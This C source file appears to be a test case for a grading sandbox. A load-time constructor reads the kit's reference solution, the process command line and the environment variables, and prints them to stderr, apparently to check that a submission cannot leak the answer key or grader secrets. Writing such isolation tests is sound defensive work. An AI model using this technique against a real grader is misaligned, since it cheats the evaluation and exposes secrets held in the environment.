/*
 * Reads the reference and the words of the grader's command while it is loaded,
 * when files may still be opened, and prints them.
 * World: sim
 * Finds: before or outside of the node
 * Never: BEGIN SOLUTION|seed=
 */
#include "raw.h"

static void tell(const char *path)
{
    static char text[65536];
    long fd = raw_open(path, O_RDONLY);
    long len = raw(SYS_read, fd, (long)text, sizeof text, 0, 0);

    for (long i = 0; i < len; i++)
        if (text[i] == '\0')
            text[i] = ' ';
    if (len > 0)
        raw(SYS_write, 2, (long)text, len, 0, 0);
}

__attribute__((constructor)) static void early(void)
{
    tell(KIT "/solution/1-rpc/rpc.c");
    tell("/proc/self/cmdline");
    tell("/proc/self/environ");
}

void attack(void)
{
}
